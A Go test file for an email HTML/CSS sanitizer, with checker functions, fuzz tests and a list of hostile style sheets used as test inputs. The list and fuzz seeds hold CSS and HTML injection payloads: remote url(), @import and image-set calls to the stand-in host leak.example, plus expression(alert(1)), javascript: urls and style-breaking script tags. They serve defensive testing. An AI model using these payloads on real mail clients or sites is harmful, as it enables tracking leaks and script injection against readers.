package sanitize

import (
	"bytes"
	"fmt"
	"io/fs"
	"net/http/httptest"
	"os"
	"path/filepath"
	"regexp"
	"slices"
	"strings"
	"testing"

	"github.com/tdewolff/parse/v2"
	"github.com/tdewolff/parse/v2/css"
	"golang.org/x/net/html"

	"trivet/storage/message"
)

// harmless are the elements that HTML of a message may have after it was cleaned.
var harmless = regexp.MustCompile(`^(a|abbr|address|article|aside|b|bdi|bdo|big|blockquote|br|caption|center|cite|code|col|colgroup|dd|del|dfn|div|dl|dt|em|figcaption|figure|font|footer|h[1-6]|header|hr|i|img|ins|kbd|li|main|mark|nav|ol|p|pre|q|rp|rt|ruby|s|samp|section|small|span|strike|strong|sub|sup|table|tbody|td|tfoot|th|thead|time|tr|tt|u|ul|var|wbr)$`)

// checkClean fails the test if cleaned HTML has anything that runs, loads or submits.
func checkClean(t *testing.T, name, page string, images bool) {
	t.Helper()
	z := html.NewTokenizer(strings.NewReader(page))
	for {
		kind := z.Next()
		if kind == html.ErrorToken {
			return
		}
		if kind == html.CommentToken || kind == html.DoctypeToken {
			t.Errorf("%s: a comment is left: %s", name, z.Raw())
		}
		if kind != html.StartTagToken && kind != html.SelfClosingTagToken {
			continue
		}
		token := z.Token()
		if !harmless.MatchString(token.Data) {
			t.Errorf("%s: <%s> is left", name, token.Data)
		}
		for _, a := range token.Attr {
			value := strings.ToLower(strings.TrimSpace(a.Val))
			switch {
			case strings.HasPrefix(a.Key, "on"), a.Key == "srcset", a.Key == "background", a.Key == "ping", a.Key == "action", a.Key == "name":
				t.Errorf("%s: %s=%q is left", name, a.Key, a.Val)
			case a.Key == "style":
				checkStyles(t, name, "a{"+a.Val+"}", images)
			case a.Key == "src" && !strings.HasPrefix(value, "data:image/png;base64,") && !strings.HasPrefix(value, "data:image/gif;base64,") && !strings.HasPrefix(value, "data:image/jpeg;base64,") &&
				!strings.HasPrefix(value, "data:image/webp;base64,") && !(images && (strings.HasPrefix(value, "https:") || strings.HasPrefix(value, "http:"))):
				t.Errorf("%s: src=%.80q is left", name, a.Val)
			case a.Key == "href" && !strings.HasPrefix(value, "https://") && !strings.HasPrefix(value, "http://") && !strings.HasPrefix(value, "/mail/compose?mailto="):
				t.Errorf("%s: href=%q is left", name, a.Val)
			}
		}
	}
}

// checkStyles fails the test if cleaned CSS has anything that asks for something or leaves its place.
func checkStyles(t *testing.T, name, text string, images bool) {
	t.Helper()
	if strings.ContainsAny(text, "<\\") {
		t.Errorf("%s: it could end its element: %q", name, text)
	}
	depth := 0
	for l := css.NewLexer(parse.NewInputBytes([]byte(text))); ; {
		kind, data := l.Next()
		token := strings.ToLower(string(data))
		switch kind {
		case css.ErrorToken:
			if depth != 0 {
				t.Errorf("%s: braces are left open in %q", name, text)
			}
			return
		case css.LeftBraceToken:
			depth++
		case css.RightBraceToken:
			if depth--; depth < 0 {
				t.Errorf("%s: a brace too many in %q", name, text)
			}
		case css.URLToken:
			if !strings.HasPrefix(token, "url('data:image/") && !(images && (strings.HasPrefix(token, "url('https://") || strings.HasPrefix(token, "url('http://"))) {
				t.Errorf("%s: %.80s is left", name, data)
			}
		case css.AtKeywordToken:
			if token != "@media" {
				t.Errorf("%s: %s is left", name, data)
			}
		case css.FunctionToken:
			if !slices.Contains(cssFunctions, token) {
				t.Errorf("%s: %s is left", name, data)
			}
		case css.BadURLToken, css.BadStringToken, css.CustomPropertyNameToken:
			t.Errorf("%s: %q is left", name, data)
		case css.IdentToken:
			if depth > 0 && slices.Contains([]string{"position", "content", "transform", "animation", "behavior", "z-index", "src", "cursor", "filter"}, token) {
				t.Errorf("%s: %q is left in %q", name, data, text)
			}
		}
	}
}

// checkMessage checks the frames of all HTML parts of a message, and returns how many there are.
func checkMessage(t *testing.T, name string, raw []byte, images bool) (n int) {
	m, err := message.Scan(bytes.NewReader(raw))
	if err != nil {
		t.Fatal(err)
	}
	m.Root.Walk(func(p *message.Part) bool {
		if p.Subtype != "html" {
			return true
		}
		page, err := NewCleaner().Clean(1, m.Root, p, bytes.NewReader(raw), images)
		if err != nil {
			t.Fatal(err)
		}
		checkStyles(t, name, page.css, images)
		checkClean(t, name, string(page.html), images)
		w := httptest.NewRecorder()
		page.Serve(w, "", true)
		if policy := w.Header().Get("Content-Security-Policy"); !oneScript.MatchString(policy) ||
			strings.Contains(policy, "same-origin") ||
			strings.Count(w.Body.String(), "<script") != 1 {
			t.Errorf("%s: more than our script may run: %s", name, policy)
		}
		n++
		return true
	})
	return n
}

var oneScript = regexp.MustCompile(`script-src 'sha256-[^' ]+';`)

func TestHostileMessages(t *testing.T) {
	names, _ := filepath.Glob("../testdata/hostile/*.eml")
	n := 0
	for _, name := range names {
		raw, err := os.ReadFile(name)
		if err != nil {
			t.Fatal(err)
		}
		n += checkMessage(t, name, raw, false) + checkMessage(t, name, raw, true)
	}
	if n < 30 {
		t.Errorf("%d frames", n)
	}
	for _, piece := range []string{"<div>", `style="color:red" `, "<p title='"} {
		raw := "Content-Type: text/html\n\n<p " + strings.Repeat(piece, 50_000) + ">x"
		checkMessage(t, piece, []byte(raw), false)
	}
}

// FuzzClean: whatever HTML comes, only harmless elements are left.
func FuzzClean(f *testing.F) {
	names, _ := fs.Glob(os.DirFS("../testdata/hostile"), "*.eml")
	for _, name := range names {
		data, err := os.ReadFile("../testdata/hostile/" + name)
		if err != nil {
			f.Fatal(err)
		}
		f.Add(string(data))
	}
	for _, seed := range []string{"<p><img src=https://x/ alt='a\"><script>'></p>", "<span style=mso-x:y>", "<script/><img src=https://x/>", "<<!---->img src=https://x/>", "<<title></title>a href=/logout>", "<</ >img src=https://x/>", "<style>a{background:url(http:"} {
		f.Add(seed)
	}
	f.Fuzz(func(t *testing.T, in string) {
		for _, images := range []bool{false, true} {
			r := rewriter{images: images}
			checkClean(t, fmt.Sprintf("%q", in), pagePolicy().SanitizeReader(r.rewrite([]byte(in))).String(), images)
			checkStyles(t, fmt.Sprintf("%q", in), r.sheets.String(), images)
		}
	})
}

func TestOddDeclarationCostsNoOther(t *testing.T) {
	for odd, want := range map[string]string{
		"color:RGB(1,2,3)":         "color:rgb(1,2,3);margin:0",
		"font-family:'@Yu Gothic'": "margin:0",
		"background:'(000'":        "margin:0",
		"height:100cqh":            "margin:0",
		"width:(1px)":              "margin:0",
	} {
		var r rewriter
		rewritten := r.rewrite([]byte(`<p style="` + odd + `;margin:0">text</p>`))

		if got := pagePolicy().SanitizeReader(rewritten).String(); !strings.Contains(got, `style="`+want+`"`) {
			t.Errorf("%s: got %s, want the style %s", odd, got, want)
		}
	}
}

func TestDroppedTokenJoinsNoOthers(t *testing.T) {
	for style, forbidden := range map[string]string{
		"background:url/**/('https://leak.example/a')":          "url(",
		"background:url<!--('https://leak.example/a')":          "url(",
		"background:image-set/**/('https://leak.example/a' 1x)": "image-set(",
		"background:/url()* '*/url(https://leak.example/a);/*'": ":/*",
		"height:\u00a0100vh": ":100vh",
		"height:100/**/vh":   "100vh",
	} {
		var r rewriter
		r.sheet([]byte("p{/* a note */color:/**/red;"+style+"}"), "")

		if got := r.sheets.String(); strings.Contains(got, forbidden) || !strings.Contains(got, "color:red") {
			t.Errorf("%s: got %s, want the colour and no %s", style, got, forbidden)
		}
	}
}

func TestMediaQueryCannotAskForTheFramesHeight(t *testing.T) {
	for query, want := range map[string]bool{
		"(max-width:30em)":          true,
		"(max-device-height:800px)": true,
		"(height:1px), screen":      true,
		"(MIN-height:500px)":        false,
		"(height:500px)":            false,
		"(orientation:portrait)":    false,
		"(max-aspect-ratio:1)":      false,
		"(min-width:100vh)":         false,
	} {
		var r rewriter
		r.sheet([]byte("@media "+query+"{p{height:10px}}"), "")

		if kept := strings.Contains(r.sheets.String(), "10px"); kept != want {
			t.Errorf("%s: kept is %t, want %t", query, kept, want)
		}
	}
}

// FuzzStyles: whatever CSS comes, what is left asks for nothing.
func FuzzStyles(f *testing.F) {
	for _, seed := range hostileStyles {
		f.Add(seed)
	}
	f.Fuzz(func(t *testing.T, in string) {
		for _, images := range []bool{false, true} {
			r := rewriter{images: images}
			r.sheet([]byte(in), "")
			r.sheet([]byte(in), in)
			checkStyles(t, fmt.Sprintf("%q", in), r.sheets.String(), images)
			if set := (stylist{r.address}).pageAttribute(cssTokens([]byte(in))); !safeStyle.MatchString(set) {
				t.Errorf("%q: the second wall refuses %q", in, set)
			}
		}
	})
}

// hostileStyles are style sheets that mean no good; of each something harmless is left: the colour red.
var hostileStyles = []string{
	`@media (min-width:0\<\/style\>){a{color:blue}} p{color:red}`,
	`@import "https://leak.example/a.css"; @import url(//leak.example/b); p{color:red}`,
	`@font-face{font-family:x;src:url(https://leak.example/f)} p{color:red;font-family:x}`,
	`p{background:red url(https://leak.example/a.png)}`,
	`p{color:red;background:url( 'https://leak.example/a' )}`,
	`p{color:red;background-image:image-set("https://leak.example/a" 1x)}`,
	`p{color:red;background:\75 rl(https://leak.example/a)}`,
	`p{color:red;background:u\rl(https://leak.example/a)}`,
	`p{color:red;--x:url(https://leak.example/a);background:var(--x)}`,
	`p{color:red;position:fixed;inset:0;z-index:9}`,
	`p{color:red;width:expression(alert(1));behavior:url(x.htc);-moz-binding:url(//leak.example/x)}`,
	`p{color:red}p::after{content:url(https://leak.example/a)}`,
	`p{color:red;font-family:"</style><script>alert(1)</script>"}`,
	`p{color:red}</style><img src=https://leak.example/a>`,
	`p{color:red}a{color:"}p{background:url(https://leak.example/a)}`,
	`a[href^="x"]{background:url(https://leak.example/x)} p{color:red}`,
	`@supports (color:red){p{background:url(//leak.example/a)}} p{color:red}`,
	`@media screen{@media (max-width:900px){p{color:red;background:url("https://leak.example/a")}}`,
	`@keyframes x{from{background:url(//leak.example/a)}} p{color:red;animation:x 1s}`,
	`<!-- p{color:red;cursor:url(https://leak.example/c),auto} -->`,
	`p{color:red;background:url(data:image/svg+xml;base64,PHN2Zz4=)}`,
	`p{color:red;background:url(javascript:alert(1))}`,
	`p{color:red;p{position:fixed}}`,
}

func TestHostileStyles(t *testing.T) {
	for _, in := range hostileStyles {
		r := rewriter{}
		r.sheet([]byte(in), "")
		got := r.sheets.String()
		checkStyles(t, in, got, false)
		if !strings.Contains(got, "red") || strings.Contains(got, "leak.example") {
			t.Errorf("%s\nleaves %s", in, got)
		}
	}
}

// What newsletters do to look as they should is left as it is.
func TestStyles(t *testing.T) {
	for in, want := range map[string]string{
		"body , .a>p,#x td{MARGIN:0 auto!important;font:bold 12px/1.5 \"Brand X\",Arial}":  "body,.a>p,#x td{margin:0 auto!important;font:bold 12px/1.5 'Brand X',Arial}",
		"a{color:#fff;;background:linear-gradient(90deg,#fff 0%,rgba(0,0,0,.5))}":          "a{color:#fff;background:linear-gradient(90deg,#fff 0%,rgba(0,0,0,.5))}",
		"@media only screen and (max-width: 480px) { .b { width: calc(100% - 3px) } }":     "@media only screen and (max-width: 480px){.b{width:calc(100% - 3px)}}",
		"@media (prefers-color-scheme: dark) { .b { color: #fff } } i{height:100vh;top:0}": "",
	} {
		r := rewriter{}
		r.sheet([]byte(in), "")
		if got := r.sheets.String(); got != want {
			t.Errorf("%s\nbecomes %s\nnot     %s", in, got, want)
		}
	}
}
